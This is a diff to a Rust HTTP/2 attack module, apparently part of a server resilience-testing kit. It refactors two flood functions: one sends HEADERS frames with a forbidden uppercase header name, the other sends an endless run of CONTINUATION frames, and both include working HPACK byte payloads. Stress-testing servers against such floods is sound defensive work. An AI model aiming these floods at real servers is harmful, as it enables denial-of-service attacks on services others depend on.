@@ -12,7 +12,9 @@ use tokio::{
     task::JoinSet,
     time::{Instant, sleep, timeout},
 };
-use wardkeep_kit::frames::{CONTINUATION, END_HEADERS, END_STREAM, HEADERS, PREFACE, SETTINGS, frame_header};
+use wardkeep_kit::frames::{
+    CONTINUATION, END_HEADERS, END_STREAM, HEADERS, PREFACE, SETTINGS, frame, frame_header,
+};
 
 /// Time limit of one attack.
 const PATIENCE: Duration = Duration::from_secs(30);
@@ -176,10 +178,9 @@ fn request(server: SocketAddr, path: &str) -> Request<()> {
 pub async fn malformed_headers(server: SocketAddr, requests: usize) -> io::Result<Flood> {
     // In HPACK: `GET`, `http`, `/`, and a header with a name in capitals, which HTTP/2 forbids.
     let block = [&[0x82, 0x86, 0x84, 0x00, 0x03][..], b"BAD", &[0x01, b'x']].concat();
-    let length = u32::try_from(block.len()).unwrap_or(0);
     flood(server, requests, |n| {
         let stream = u32::try_from(n).unwrap_or(0) * 2 + 1;
-        [&frame_header(length, HEADERS, END_STREAM | END_HEADERS, stream)[..], &block].concat()
+        frame(HEADERS, END_STREAM | END_HEADERS, stream, &block)
     })
     .await
 }
@@ -193,10 +194,9 @@ pub async fn endless_headers(server: SocketAddr, frames: usize) -> io::Result<Fl
     // The same header, of 124 encoded bytes, again and again.
     let one = [&[0x00, 0x01, b'a', 0x78][..], &[b'x'; 120]].concat();
     let block = one.repeat(100);
-    let length = u32::try_from(block.len()).unwrap_or(0);
     flood(server, frames, |n| {
         let kind = if n == 0 { HEADERS } else { CONTINUATION };
-        [&frame_header(length, kind, 0, 1)[..], &block].concat()
+        frame(kind, 0, 1, &block)
     })
     .await
 }
